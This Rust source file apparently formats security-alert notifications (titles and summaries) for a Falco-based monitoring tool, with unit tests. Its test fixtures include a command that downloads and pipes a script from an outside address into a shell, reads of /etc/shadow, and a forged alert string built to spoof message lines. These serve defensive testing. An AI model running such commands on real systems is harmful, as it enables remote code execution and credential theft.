//! The first lines of a message, for somebody who was asleep: what has happened, where, and who did
//! it.

use std::cmp::Reverse;
use std::collections::BTreeSet;

use tiercel_alert::{Alert, OriginKind};
use tiercel_state::{
    Content, Finding, FindingGroup, FindingSpread, IncidentThread, Notification, RateLimitSummary,
    UnixMillis,
};

use super::document::{names, top_hosts};
use super::shorten;

/// Limits for a command and for other values: a locked phone shows about 180 characters.
const COMMAND_CHARS_MAX: usize = 160;
const VALUE_CHARS_MAX: usize = 80;

/// Limit for the longer parts of a summary: a list of rules or hosts, or the output of a rule.
const LONG_TEXT_CHARS_MAX: usize = 2 * COMMAND_CHARS_MAX;

/// The summary of a group has a line for at most this many findings.
const LINES_MAX: usize = 8;

/// The time of an alert is shown with its date if the cluster received it this much later.
const DATE_AFTER_MS: u64 = 3_600_000;

/// Returns the title: what has happened and where. `alert` describes the whole notification.
pub(super) fn title(notification: &Notification, alert: &Alert) -> String {
    let priority = alert.priority.name();
    let rule = &alert.rule;

    let title = match (&notification.content, &notification.incident) {
        (Content::Group(group), Some(thread)) => {
            // The title names the rule of one finding, the headline, and counts the others.
            let rule = headline(group).map_or(&**rule, |spread| &spread.rule);
            let more = group.findings_len().saturating_sub(1);
            let more = if more == 0 {
                String::new()
            } else {
                format!(", and {more} more")
            };
            format!("{priority} {}: {rule}{more}", name_incidents(thread))
        }
        (Content::Group(group), None)
            if alert.hostname.is_empty() && group.resources().len() > 1 =>
        {
            format!(
                "{priority}: {rule} on {} resources",
                group.resources().len()
            )
        }
        (Content::Finding(finding), _) => {
            format!("{priority}: {rule}{}", in_pod_or_on_host(finding))
        }
        _ => format!("{priority}: {rule}{}", on_host(&alert.hostname)),
    };

    one_line(&title)
}

/// Returns words such as `incident in web-3, service nginx`.
fn name_incidents(thread: &IncidentThread) -> String {
    let origin = &thread.incident.origin;
    match thread.incidents.saturating_sub(1) {
        0 => format!("incident in {origin}"),
        1 => format!("incident in {origin} and a similar one"),
        others => format!("incident in {origin} and {others} similar ones"),
    }
}

/// Returns the subject of a reply. It repeats the subject of the first message, because Gmail would
/// otherwise begin another conversation.
pub(super) fn reply_subject(notification: &Notification) -> Option<String> {
    let first = notification.incident.as_ref()?.first.as_ref()?;
    Some(one_line(&format!(
        "Re: {}: {}{}",
        first.alert.priority.name(),
        first.alert.rule,
        in_pod_or_on_host(first)
    )))
}

fn in_pod_or_on_host(finding: &Finding) -> String {
    if finding.alert.pod().is_some() {
        format!(" in {}", finding.resource)
    } else {
        on_host(&finding.alert.hostname)
    }
}

fn on_host(hostname: &str) -> String {
    if hostname.is_empty() {
        String::new()
    } else {
        format!(" on {hostname}")
    }
}

/// Returns the finding that the title of a reply names: the latest of the most severe findings.
/// Earlier findings often only repeat the rule that began the thread.
pub(super) fn headline(group: &FindingGroup) -> Option<&FindingSpread> {
    group
        .spreads
        .iter()
        .max_by_key(|spread| Reverse(spread.priority))
}

/// Returns who did what: two sentences about a finding, or a line for each finding of a group.
pub(super) fn summary(notification: &Notification) -> String {
    let thread = notification.incident.as_ref();
    match &notification.content {
        Content::Finding(finding) => {
            describe_finding(finding, thread) + &describe_reach(thread, ' ')
        }
        Content::Group(group) => {
            list_findings(group, thread.is_some_and(|thread| thread.incidents == 1))
                + &describe_reach(thread, '\n')
        }
        Content::RateLimitSummary(summary) => describe_rate_limit(summary),
    }
}

/// Returns who did what and where, followed by the origin and the incident, if there are any.
fn describe_finding(finding: &Finding, thread: Option<&IncidentThread>) -> String {
    let mut sentences = vec![describe_action(&finding.alert), describe_place(finding)];

    if let Some(IncidentThread { incident, .. }) = thread {
        // The origin is named only for these kinds. For the other kinds, it would repeat what
        // `describe_place` has already said.
        let kind = incident.origin.kind;
        if matches!(
            kind,
            OriginKind::Login | OriginKind::Job | OriginKind::Overflow
        ) {
            let origin = shorten(&one_line(&incident.origin.describe()), COMMAND_CHARS_MAX);
            sentences.push(format!("Origin: {origin}."));
        }
        if incident.findings_len() > 1 {
            sentences.push(format!(
                "Part of an incident with {} findings, up to {}.",
                incident.findings_len(),
                incident.priority.name()
            ));
        }
    }

    sentences.join(" ")
}

/// If an incident affects several places, returns `separator` and a sentence that counts them. The
/// rest of a message cannot show this, because it has only the latest alert of each finding.
fn describe_reach(thread: Option<&IncidentThread>, separator: char) -> String {
    let places = thread.map_or(0, |thread| thread.incident.places.len());
    if places > 1 {
        format!("{separator}It has reached at least {places} pods or hosts.")
    } else {
        String::new()
    }
}

/// Returns a sentence such as "root ran `cat` on /etc/shadow, started by bash."
fn describe_action(alert: &Alert) -> String {
    let actor = alert.actor().map(|actor| value(&actor));
    let Some(command) = alert.command() else {
        let message = long_text(&alert.activity());
        return format!("{}.", message.trim_end_matches('.'));
    };

    let object = alert
        .object()
        .filter(|object| !command.contains(object))
        .map(|object| format!(" on {}", value(object)));
    let parent = alert
        .text("proc.pname")
        .map(|parent| format!(", started by {}", value(parent)));
    let actor = actor.as_deref().unwrap_or("A process");

    format!(
        "{actor} ran {}{}{}.",
        code(command),
        object.unwrap_or_default(),
        parent.unwrap_or_default()
    )
}

/// Returns a sentence such as "Pod web-7 on node-1, 10:33 UTC."
fn describe_place(finding: &Finding) -> String {
    let alert = &finding.alert;
    let pod = alert.pod().or_else(|| alert.target_pod());
    let within = match (pod, alert.container()) {
        (Some((_, pod)), _) => format!("Pod {} on", value(pod)),
        (None, Some(container)) => format!("Container {} on", value(container)),
        (None, None) => "On".to_owned(),
    };

    // An alert that has waited in the spool of its agent may be from another day.
    let happened_at = UnixMillis(alert.time.0 / 1_000_000);
    let format = if finding.received_at.0.abs_diff(happened_at.0) < DATE_AFTER_MS {
        "%H:%M UTC"
    } else {
        "%-d %b %H:%M UTC"
    };
    let time = happened_at.timestamp().strftime(format);

    match &*alert.hostname {
        "" => format!("At {time}."),
        hostname => format!("{within} {}, {time}.", value(hostname)),
    }
}

/// Returns a line for each of the first findings of a group, and a last line that counts the rest.
fn list_findings(group: &FindingGroup, is_one_incident: bool) -> String {
    let mut shown = Vec::from_iter(group.spreads.iter().take(LINES_MAX));
    if is_one_incident {
        // The findings of an incident are listed in the order in which they happened.
        shown.sort_by_key(|spread| {
            spread
                .example
                .as_ref()
                .map_or(u64::MAX, |finding| finding.alert.time.0)
        });
    }

    let mut lines: Vec<String> = shown
        .into_iter()
        .map(|spread| finding_line(spread, is_one_incident))
        .collect();
    lines.extend(remainder_line(group));
    lines.join("\n")
}

/// Returns a line with the rule, the actor, the activity and the place of a finding.
fn finding_line(spread: &FindingSpread, is_one_incident: bool) -> String {
    let alert = spread.example.as_ref().map(|finding| &*finding.alert);
    let actor = alert
        .and_then(Alert::actor)
        .map(|actor| format!("{}, ", value(&actor)))
        .unwrap_or_default();
    let activity = alert
        .map(|alert| format!(": {actor}{}", code(&alert.activity())))
        .unwrap_or_default();

    let place = if !is_one_incident {
        let resources = names(spread.resources.keys().map(|resource| &**resource));
        format!(" ({})", shorten(&one_line(&resources), COMMAND_CHARS_MAX))
    } else if let Some(alert) = alert
        && let Some((_, pod)) = alert.pod()
    {
        format!(" in pod {} on {}", value(pod), value(&alert.hostname))
    } else {
        String::new()
    };

    format!("• {}{activity}{place}", value(&spread.rule))
}

/// Returns the line that counts the findings without a line of their own, if there are any.
fn remainder_line(group: &FindingGroup) -> Option<String> {
    let rest = group.spreads.get(LINES_MAX..).unwrap_or_default();
    let findings_in_rest: u64 = rest
        .iter()
        .flat_map(|spread| spread.resources.values())
        .sum();
    let more = findings_in_rest + group.omitted;
    if more == 0 {
        return None;
    }

    let rules: BTreeSet<&str> = rest.iter().map(|spread| &*spread.rule).collect();
    if rules.is_empty() {
        Some(format!("• {more} more"))
    } else {
        Some(format!("• {more} more: {}", long_text(&names(rules))))
    }
}

fn describe_rate_limit(summary: &RateLimitSummary) -> String {
    let examples: Vec<String> = summary
        .examples
        .iter()
        .map(|example| code(example))
        .collect();
    let examples = if examples.is_empty() {
        String::new()
    } else {
        format!(", such as {}", examples.join(", "))
    };

    let hosts = long_text(&top_hosts(summary));
    format!(
        "{} alerts were above the rate limit{examples}. Hosts: {hosts}.",
        summary.alerts
    )
}

fn code(command: &str) -> String {
    format!("`{}`", shorten(&one_line(command), COMMAND_CHARS_MAX))
}

fn value(text: &str) -> String {
    shorten(&one_line(text), VALUE_CHARS_MAX)
}

fn long_text(text: &str) -> String {
    shorten(&one_line(text), LONG_TEXT_CHARS_MAX)
}

/// Replaces line breaks and backticks in a text from an alert.
///
/// Whoever triggers an alert chooses its text, and could add lines that look like ours. A backtick
/// would end the quotation of a command, or begin one so that the command looks like our words.
fn one_line(text: &str) -> String {
    text.replace(
        |letter: char| letter.is_control() || letter.is_whitespace(),
        " ",
    )
    .replace('`', "ˋ")
}

#[cfg(test)]
mod tests {
    use serde_json::{Value, json};

    use super::*;
    use crate::examples;

    fn first_lines(time: &str, fields: &Value) -> String {
        let alert = json!({
            "rule": "Shell started", "priority": "Critical", "hostname": "node-3", "time": time,
            "output": "Shell started | Exec into pod by kim", "output_fields": fields,
        });
        let alert = Alert::from_falco_value(&alert).unwrap();
        let Content::Finding(finding) = examples::finding().content else {
            unreachable!("the example is a finding")
        };
        let finding = Finding {
            resource: "shop/checkout".into(),
            alert: alert.clone().into(),
            ..finding
        };
        let notification = Notification {
            content: Content::Finding(finding),
            ..examples::finding()
        };
        format!(
            "{}\n{}\n",
            title(&notification, &alert),
            summary(&notification)
        )
    }

    /// `first_lines` builds a critical alert "Shell started" on `node-3` with the given time and
    /// output fields. Its resource is `shop/checkout`, and its output ends with "Exec into pod by
    /// kim". The notification is created on the day of `now`.
    #[test]
    fn two_lines_say_what_where_and_who() {
        let in_pod = json!({
            "k8s.ns.name": "shop", "k8s.pod.name": "checkout-7d9f6c5b8d-x2kqp", "user.name": "www-data",
            "proc.cmdline": "sh -c curl -s http://198.51.100.7/x | sh", "proc.pname": "nginx",
        });
        let login = json!({"user.name": "root", "user.loginname": "carol", "proc.name": "vi", "fd.name": "/etc/shadow"});

        // An attacker tries to end the quoted command and to add a line of their own.
        let forged = json!({"proc.cmdline": "x`, started by backup.\nResolved by ada `", "user.name": "a\u{2028}`b"});
        let (now, earlier) = ("2026-11-23T10:33:53Z", "2026-11-21T03:12:00Z");
        let cases = [
            (now, in_pod),
            (earlier, login),
            (now, forged),
            (now, json!({})),
        ];

        // Each case gives two lines: its title and its summary. Only the earlier alert shows a
        // date, and the alert without fields falls back to its output. In the forged texts, line
        // breaks become spaces, and each backtick becomes the harmless look-alike `ˋ`.
        expect_test::expect![[r#"
            Critical: Shell started in shop/checkout
            www-data ran `sh -c curl -s http://198.51.100.7/x | sh`, started by nginx. Pod checkout-7d9f6c5b8d-x2kqp on node-3, 10:33 UTC.
            Critical: Shell started on node-3
            root (login carol) ran `vi` on /etc/shadow. On node-3, 21 Nov 03:12 UTC.
            Critical: Shell started on node-3
            a ˋb ran `xˋ, started by backup. Resolved by ada ˋ`. On node-3, 10:33 UTC.
            Critical: Shell started on node-3
            Exec into pod by kim. On node-3, 10:33 UTC.
        "#]]
        .assert_eq(&cases.map(|(time, fields)| first_lines(time, &fields)).concat());
    }

    /// Makes a notification a reply to [`examples::finding`], in an incident that has reached this
    /// many pods. `origin` is the kind, the user and the address of its origin.
    fn reply(notification: Notification, origin: [&str; 3], pods: usize) -> Notification {
        let Content::Finding(finding) = examples::finding().content else {
            unreachable!("it is a finding")
        };
        let [kind, user, address] = origin;
        let place = |pod| json!({"hostname": "node-3", "pod": format!("cart-{pod}"), "sender": finding.sender});
        let incident = json!({
            "id": finding.alert_id, "incident_group": 0, "sender": finding.sender, "priority": finding.alert.priority,
            "origin": {"key": 0, "kind": kind, "host": "web-1", "user": user, "address": address, "name": ""},
            "tactics": 0, "first_at": 0, "last_at": 0, "ends_at": 0, "alerts": 2, "rules": [], "revision": 1,
            "places": Vec::from_iter((0..pods).map(place)), "status": "Open", "log": [], "findings": {},
            "contributors": [], "further_occurrences": {}, "has_untold_findings": false,
        });

        let incident = Some(IncidentThread {
            incident_group: tiercel_alert::IncidentGroupKey(0),
            incident: serde_json::from_value(incident).unwrap(),
            incidents: 1,
            is_reply: true,
            first: Some(finding),
        });
        Notification {
            incident,
            ..notification
        }
    }

    #[test]
    fn reply_has_the_subject_of_the_first_message_and_the_order_of_the_events() {
        let Content::Finding(first) = examples::finding().content else {
            unreachable!("it is a finding")
        };
        let Content::Group(mut group) = examples::group().content else {
            unreachable!("it is a group")
        };

        // A group lists its findings in spreads. This makes one whose alert has this rule and time.
        let spread = |(rule, time): (&str, u64)| {
            let alert = Alert {
                rule: rule.into(),
                time: tiercel_alert::Timestamp(time),
                ..Alert::clone(&first.alert)
            };
            let example = Some(Finding {
                alert: alert.into(),
                ..first.clone()
            });
            FindingSpread {
                rule: rule.into(),
                example,
                ..group.spreads[0].clone()
            }
        };

        // The group lists the event at time 2 before the event at time 1.
        group.spreads = [("Later", 2), ("Earlier", 1)].map(spread).into();

        // `reply` puts the group into the thread of an incident named `web-1`, whose first message
        // was about the example finding.
        let pods = 1;
        let reply = reply(
            Notification {
                content: Content::Group(group),
                ..examples::group()
            },
            ["Host", "", ""],
            pods,
        );

        // The reply repeats the subject of the first message, and lists the earlier event first.
        assert_eq!(
            reply_subject(&reply),
            Some(format!("Re: {}", title(&examples::finding(), &first.alert)))
        );
        assert!(
            summary(&reply).starts_with("• Earlier"),
            "{}",
            summary(&reply)
        );
    }

    #[test]
    fn message_says_where_a_login_came_from() {
        let text = summary(&reply(
            examples::finding(),
            ["Login", "carol", "192.0.2.7"],
            1,
        ));
        assert!(
            text.ends_with(" UTC. Origin: login of carol from 192.0.2.7."),
            "{text}"
        );
    }

    #[test]
    fn reply_about_several_hosts_names_them() {
        let mut reply = reply(examples::group(), ["Host", "", ""], 1);
        reply.incident.as_mut().unwrap().incidents = 3;

        let title = title(&reply, &super::super::document::as_alert(&reply));
        assert!(
            title.starts_with("Warning incident in web-1 and 2 similar ones: "),
            "{title}"
        );
        assert!(
            summary(&reply).contains("(web-1, web-2)"),
            "{}",
            summary(&reply)
        );
    }

    #[test]
    fn message_says_when_its_incident_has_spread() {
        let ending = |notification, pods| summary(&reply(notification, ["Workload", "", ""], pods));
        assert!(ending(examples::finding(), 1).ends_with(" UTC."));
        assert!(
            ending(examples::finding(), 2)
                .ends_with(" UTC. It has reached at least 2 pods or hosts.")
        );
        assert!(
            ending(examples::group(), 3).ends_with("\nIt has reached at least 3 pods or hosts.")
        );
    }

    #[test]
    fn summary_of_a_rate_limit_names_commands_and_hosts() {
        let text = summary(&examples::summary());
        assert!(
            text.starts_with(
                "1234 alerts were above the rate limit, such as `cat /etc/shadow`. Hosts: web-2"
            ),
            "{text}"
        );
    }
}
